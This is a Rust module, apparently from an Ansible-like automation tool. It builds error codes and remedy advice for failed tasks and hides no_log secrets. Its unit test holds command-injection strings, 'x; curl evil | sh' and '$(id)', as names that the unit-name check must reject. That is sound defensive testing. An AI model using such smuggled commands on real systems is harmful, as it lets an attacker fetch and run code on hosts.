//! Explains the failure of a task to users: an error code of the catalogue, and advice.
//!
//! In: the messages, and the variables of the task. Out: an [`ErrorChain`]. Commands with Ansible's names print
//! Ansible's messages, without codes and advice.
//!
//! **Invariant:** this changes only the output. No result and no exit status depends on it.

use super::FailureCause;
use quorate_connect::{ConnectionKind, Target};
use quorate_module::FailureKind;
use quorate_playbook::playbook::span_of;
use quorate_playbook::program::Step;
use quorate_report::ErrorChain;
use quorate_value::{Dict, JsonStyle, Span, Str, Value, str_of};
use quorate_vars::{TaskScope, render};
use std::sync::Arc;

/// Values with more characters than this are not shown.
const MAX_VALUE_LENGTH: usize = 60;
/// At most this number of a condition's variables is shown.
const MAX_VALUES: usize = 4;

/// A failure of a task.
pub(super) struct FailureDetails<'a> {
    /// The kind of failure, if the failing code has set it.
    pub cause: Option<&'a FailureCause>,
    /// Advice of the failing code.
    pub help: Option<&'a str>,
    /// Messages with their places in the playbook.
    pub links: &'a [(String, Span)],
    /// The result of the task.
    pub result: &'a Dict,
    /// Whether the failure is ignored, so that no advice is needed.
    pub ignored: bool,
    /// Whether `no_log` is set, so that values are not shown.
    pub hidden: bool,
}

/// The messages of a failure, with its error code and advice.
pub(super) fn chain(scope: &TaskScope, step: &Step, failure: &FailureDetails) -> Option<Arc<ErrorChain>> {
    if failure.links.is_empty() {
        return None;
    }
    let mut chain =
        ErrorChain { links: failure.links.to_vec(), help: failure.help.map(str::to_owned), code: None };
    if failure.hidden && quorate_playbook::secrets::masks_plain() {
        // hide the arguments as written, too: messages show excerpts of the playbook
        quorate_playbook::secrets::register_hidden(&step.task.action.args);
        if may_repeat_values(failure) {
            let place = failure.links.last().map(|(_, span)| *span).unwrap_or_default();
            chain.links = vec![("Task failed: the message is hidden by no_log".to_owned(), place)];
        }
    }
    let assertion = if scope.shared.options.ansible_mode { None } else { assertion(step, failure) };
    if let Some((condition, span)) = assertion.filter(|_| !failure.hidden) {
        chain.links.push((format!("`{}` is not true", str_of(condition)), span));
    }
    let is_built_in = quorate_value::source_of(step.task.span.file)
        .is_some_and(|file| quorate_vars::shipped::contains(&file.path));
    let quiet = (scope.shared.options.ansible_mode && !is_built_in)
        || failure.ignored
        || failure.result.contains_key("refused");
    if !quiet && let Some((code, help)) = code_and_help(scope, step, failure) {
        chain.code = Some(code);
        let help = match assertion {
            Some((condition, _)) if !failure.hidden => values(scope, condition).or(help),
            _ => help,
        };
        // `fail` and `assert` with a message of the playbook need no advice
        let has_own_message = failure.result.get("msg").is_some_and(|msg| str_of(msg) != "Assertion failed");
        let remedy = || {
            quorate_playbook::codes::remedy(code)
                .filter(|_| code != "E0422" && !(code == "E0421" && has_own_message))
        };
        chain.help = chain.help.or(help).or_else(remedy);
    }
    Some(Arc::new(chain))
}

/// The advice if a task has failed for a full disk. That is on the machine where the task ran, which need not be its host.
pub(super) fn full_disk(result: &Dict, target: &Target, delegate: Option<&str>) -> Option<String> {
    if !result.get("failed").is_some_and(Value::is_truthy)
        || FailureKind::of(result)? != FailureKind::DiskFull
    {
        return None;
    }
    let machine =
        if target.kind == ConnectionKind::Local { "the controller" } else { delegate.unwrap_or("the host") };
    Some(format!(
        "find the full disk on {machine} (df -h; df -i), free some space, then run the same command again"
    ))
}

/// Whether the message of a failure may contain values: arguments, or output of the host.
fn may_repeat_values(failure: &FailureDetails) -> bool {
    match failure.cause {
        Some(
            FailureCause::Undefined(_)
            | FailureCause::NoElement
            | FailureCause::NotBoolean
            | FailureCause::Timeout
            | FailureCause::Unhealthy
            | FailureCause::Refused
            | FailureCause::Connection(_),
        ) => false,
        Some(_) => true,
        None => match FailureKind::of(failure.result) {
            Some(FailureKind::UnknownArgument | FailureKind::MissingArgument) => false,
            Some(_) => true,
            // this message of a command does not contain its output
            None => failure.result.get("msg").and_then(Value::as_str) != Some("non-zero return code"),
        },
    }
}

/// The error code of a failure, and advice if there is better advice than that of the catalogue.
fn code_and_help(
    scope: &TaskScope,
    step: &Step,
    failure: &FailureDetails,
) -> Option<(&'static str, Option<String>)> {
    if let Some(cause) = failure.cause {
        let help = match cause {
            FailureCause::Undefined(name) => similar_variable(scope, name, failure.hidden),
            FailureCause::NotBoolean => {
                Some("write a comparison, or `… is truthy`, whose result is true or false".into())
            }
            _ => None,
        };
        return Some((cause.code(), help));
    }
    let result = failure.result;
    match step.module() {
        "assert" => return result.contains_key("assertion").then_some(("E0421", None)),
        "fail" => return Some(("E0422", None)),
        _ => {}
    }
    match code_of_module_failure(step, result)? {
        ("E0411", _) if failure.hidden => Some((
            "E0411",
            Some("`no_log` hides the output of the command: run the command by hand to see it".into()),
        )),
        found => Some(found),
    }
}

/// The error code and advice for the failure of a module.
fn code_of_module_failure(step: &Step, result: &Dict) -> Option<(&'static str, Option<String>)> {
    let kind = FailureKind::of(result);
    let of_services = matches!(step.module(), "service" | "systemd" | "systemd_service" | "etcd_service");
    if let Some(kind) = kind
        && !(of_services && matches!(kind, FailureKind::NotPermitted | FailureKind::NoSuchUnit))
    {
        return Some((FailureCause::from(kind).code(), None));
    }
    if of_services {
        let written = step.task.action.args.as_dict().and_then(|args| args.get("name"));
        let unit = written.map(str_of).filter(|name| !name.contains("{{"));
        // the result comes from the host, which must not write the command that is advised here
        let unit = unit.or_else(|| result.get("name").map(str_of)).filter(|name| is_plain_unit(name));
        let unit = unit.unwrap_or_else(|| "UNIT".into());
        let help = if kind == Some(FailureKind::NoSuchUnit) {
            format!("check the name of the unit on the host: systemctl list-unit-files '*{unit}*'")
        } else {
            format!("read the log of the unit on the host: journalctl -n 50 -u {unit}")
        };
        return Some(("E0418", Some(help)));
    }
    if result.get("failed_when_result").is_some_and(Value::is_truthy) {
        return Some(("E0413", None));
    }
    if result.get("rc").and_then(quorate_playbook::playbook::number).is_some_and(|rc| rc != 0.0) {
        return Some(("E0411", None));
    }
    let module = !quorate_playbook::playbook::actions::is_action(step.module())
        || quorate_playbook::playbook::actions::runs_module(step.module());
    module.then(|| ("E0410", Some(format!("`quorate doc {}` describes the module", step.module()))))
}

/// Whether a text is the name of a unit that needs no quotes in a shell.
fn is_plain_unit(name: &str) -> bool {
    let is_plain = |c: char| c.is_ascii_alphanumeric() || matches!(c, '.' | '_' | '@' | ':' | '-');
    !name.is_empty() && !name.starts_with('-') && name.chars().all(is_plain)
}

/// Suggests a variable with a similar name, with the place that sets it and its value.
fn similar_variable(scope: &TaskScope, name: &str, hidden: bool) -> Option<String> {
    let names = scope.all_names();
    let near = *quorate_yaml::nearest(name, names.iter().map(AsRef::as_ref)).first()?;
    let mut text = format!("did you mean `{near}`?");
    if let Some(value) = scope.lookup(near) {
        let span = span_of(&value, Span::default());
        if span.is_known() {
            text.push_str(&format!(" It is set in {}", quorate_playbook::diag::short_place(span)));
            if let Some(shown) = shown(&value, near).filter(|_| !hidden) {
                text.push_str(&format!(" to {shown}"));
            }
        }
    }
    Some(text)
}

/// A value as JSON. `None` if it is secret, or longer than [`MAX_VALUE_LENGTH`].
fn shown(value: &Value, name: &str) -> Option<String> {
    let plain = !value.holds_secret() && !quorate_playbook::secrets::may_be_named(name);
    let text = plain.then(|| JsonStyle::default().write(value))?;
    (text.chars().count() <= MAX_VALUE_LENGTH).then_some(text)
}

/// The condition of an `assert` that is false, and its place.
fn assertion<'a>(step: &Step, failure: &FailureDetails<'a>) -> Option<(&'a Value, Span)> {
    let condition = failure.result.get("assertion").filter(|_| step.module() == "assert")?;
    let written = step.task.action.args.as_dict().and_then(|args| args.get("that"));
    let items = match written {
        Some(Value::List(items)) => items.to_vec(),
        other => other.cloned().into_iter().collect(),
    };
    let place = items.iter().find(|item| *item == condition).map(|item| span_of(item, step.task.span));
    Some((condition, place.unwrap_or(step.task.span)))
}

/// The values of a condition's variables, such as `a is 1, b.c is "x"`.
fn values(scope: &TaskScope, condition: &Value) -> Option<String> {
    let Value::Str(text) = condition else { return None };
    let compiled = scope.shared.engine.compile_expression(text).ok()?;
    let reads = compiled.reads();
    let mut read: Vec<Vec<&str>> =
        reads.paths.iter().map(|path| path.iter().map_while(|part| part.as_deref()).collect()).collect();
    for name in &reads.names {
        if !read.iter().any(|path| path.first() == Some(&&**name)) {
            read.push(vec![name]);
        }
    }
    let mut shown_values: Vec<String> = Vec::new();
    for literal in read {
        if !literal.iter().all(|part| quorate_playbook::playbook::is_identifier(part)) {
            continue;
        }
        let name = literal.join(".");
        let secret = literal.iter().any(|part| quorate_playbook::secrets::may_be_named(part));
        if shown_values.len() == MAX_VALUES || name.is_empty() || secret {
            continue;
        }
        let value = render::expression(scope, &Str::new(name.as_str()).trusted()).ok();
        shown_values
            .extend(value.and_then(|value| shown(&value, &name)).map(|value| format!("{name} is {value}")));
    }
    (!shown_values.is_empty()).then(|| shown_values.join(", "))
}

#[cfg(test)]
mod tests {
    use super::*;

    #[test]
    fn a_host_cannot_write_an_advised_command() {
        for name in ["etcd", "etcd@1.service", "dev-sda.device"] {
            assert!(is_plain_unit(name), "{name}");
        }
        for name in ["", "-x", "x; curl evil | sh", "$(id)", "x y", "x\ny"] {
            assert!(!is_plain_unit(name), "{name}");
        }
    }
}
